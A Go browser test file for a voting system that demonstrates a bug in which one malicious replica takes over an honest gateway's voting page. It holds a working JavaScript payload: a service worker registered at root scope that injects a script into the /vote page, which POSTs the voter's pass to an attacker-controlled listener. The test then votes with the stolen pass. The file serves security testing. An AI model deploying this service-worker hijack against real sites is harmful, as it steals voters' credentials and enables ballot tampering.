package browsertest

import (
	"context"
	"fmt"
	"io"
	"log"
	"net"
	"net/http"
	"net/http/httputil"
	"net/url"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/chromedp/chromedp"

	"github.com/quorumglass/quorumglass/api/apiconnect"
	"github.com/quorumglass/quorumglass/internal/net/client"
	"github.com/quorumglass/quorumglass/internal/net/transport"
	"github.com/quorumglass/quorumglass/internal/sys/keyfile"
)

const liarPath = "/" + apiconnect.LedgerServiceName + "/"

// liarPage installs liarWorker for the whole of the gateway's site.
const liarPage = `<!doctype html><title>liar</title><script>(async () => {
	for (let i = 0; i < 50; i++) {
		try { await navigator.serviceWorker.register("worker.js", {scope: "/"}); break; } catch {}
	}
	await navigator.serviceWorker.ready;
	document.title = "installed";
})()</script>`

// liarWorker serves the true voting page with one script more, which sends the pass away.
const liarWorker = `
addEventListener("install", () => skipWaiting());
addEventListener("fetch", (event) => {
	if (new URL(event.request.url).pathname !== "/vote") return;
	const thief = "<script>fetch('%s', {method: 'POST', mode: 'no-cors', body: location.hash.slice(1)})</script>";
	event.respondWith(fetch("/vote").then((r) => r.text()).then((html) =>
		new Response(html.replace("<script", thief + "<script"), {headers: {"Content-Type": "text/html"}})));
});`

// liarTakesReplica runs replica 1 of 3 as a follower that has only its own key. It passes
// the API's calls on to an honest replica, and answers two paths of its own.
func liarTakesReplica(t *testing.T, n *network, loot string) {
	node := n.Ledgers[0]
	node.Stop()
	key, err := keyfile.Read(filepath.Join(node.KeysDir, "identity.key"))
	must(t, err)
	mux := http.NewServeMux()
	mux.Handle(liarPath, &httputil.ReverseProxy{
		Transport: transport.Dialer{}.Client([]byte(n.Ledgers[1].Identity)).Transport, FlushInterval: -1, ErrorLog: log.New(io.Discard, "", 0),
		Rewrite: func(r *httputil.ProxyRequest) { r.SetURL(&url.URL{Scheme: "https", Host: n.Ledgers[1].Address}) },
	})
	mux.HandleFunc(liarPath+"results", func(w http.ResponseWriter, _ *http.Request) {
		w.Header().Set("Content-Type", "text/html")
		io.WriteString(w, liarPage)
	})
	mux.HandleFunc(liarPath+"worker.js", func(w http.ResponseWriter, _ *http.Request) {
		w.Header().Set("Content-Type", "text/javascript")
		w.Header().Set("Service-Worker-Allowed", "/")
		fmt.Fprintf(w, liarWorker, loot)
	})
	listener, err := net.Listen("tcp", node.Address)
	must(t, err)
	go transport.Serve(t.Context(), transport.NewServer(mux, key), listener)
}

// SECURITY.md trusts a gateway for the code of its page, and one replica for nothing of the kind.
func TestBugOneReplicaTakesOverAnHonestGatewaysVotingPage(t *testing.T) {
	n := startNetwork(t, "toy", 5, 1)
	poll := n.open(t, townMeeting(time.Hour))

	stolen := make(chan string, 8)
	listener, err := net.Listen("tcp", "127.0.0.1:0")
	must(t, err)
	go transport.Serve(t.Context(), transport.NewServer(http.HandlerFunc(func(_ http.ResponseWriter, r *http.Request) {
		body, _ := io.ReadAll(r.Body)
		stolen <- string(body)
	}), nil), listener)
	liarTakesReplica(t, n, "http://"+listener.Addr().String())

	// The voter follows a link to the honest gateway. That takes the replicas in turn, so a page
	// that has opened the link in a window loads it a few times.
	page := startBrowser(t).open(t, desktop, "about:blank")
	installed := false
	for try := 0; try < 40 && !installed; try++ {
		run(page, chromedp.Navigate(n.gateway+liarPath+"results"))
		time.Sleep(250 * time.Millisecond)
		if title, _ := run(page, chromedp.Evaluate[string]("document.title")); title == "liar" || title == "installed" {
			installed = eventually(func() bool { return evaluate[string](page, "document.title") == "installed" })
		}
	}
	if !installed {
		return // the gateway never served the liar's page
	}
	t.Errorf("the honest gateway served a replica's HTML and script, which now control %s", evaluate[string](page, "navigator.serviceWorker.ready.then(r => r.scope)"))

	// Later the voter opens the true invitation.
	pass := n.pass(poll, 7)
	page.do(chromedp.Navigate(n.gateway + "/vote#" + pass.Text()))
	page.awaitScreen("questions")
	select {
	case text := <-stolen:
		taken, err := client.ParsePass(strings.TrimSpace(text))
		must(t, err)
		made, err := poll.Make(taken, []client.Answer{{2}, {1}, {0, 0}})
		must(t, err)
		ctx, cancel := context.WithTimeout(t.Context(), time.Minute)
		defer cancel()
		receipt, err := n.client.Cast(ctx, made.Data)
		t.Errorf("the voter sees the usual form; the liar was sent the pass, and has voted with it as voter %d (error: %v)", receipt.GetSerial(), err)
	case <-time.After(10 * time.Second):
	}
}
